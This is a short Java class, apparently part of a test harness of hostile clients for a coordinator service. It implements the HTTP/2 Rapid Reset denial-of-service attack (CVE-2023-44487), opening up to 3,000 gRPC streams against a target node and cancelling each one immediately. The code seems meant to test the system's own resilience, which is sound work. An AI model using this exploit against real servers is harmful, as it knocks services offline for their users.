package dev.coordinator.system.hostile;

import java.io.IOException;

/** Opens calls and cancels each at once, so that the node does useless work (CVE-2023-44487). */
public final class RapidReset implements HostileClient {

    private static final int CALLS = 3_000;

    @Override
    public void commit(TargetNode targetNode) throws IOException {
        try (RawHttp2 connection = RawHttp2.to(targetNode.grpc())) {
            boolean isOpen = true;
            for (int i = 0; i < CALLS && isOpen; i++) {
                int stream = connection.nextStream();
                connection.call(stream, "coordinator.v1.PoolService/ListPools");
                isOpen = connection.frame(RawHttp2.RESET, 0, stream, new byte[] {0, 0, 0, 8});
            }
        }
    }
}
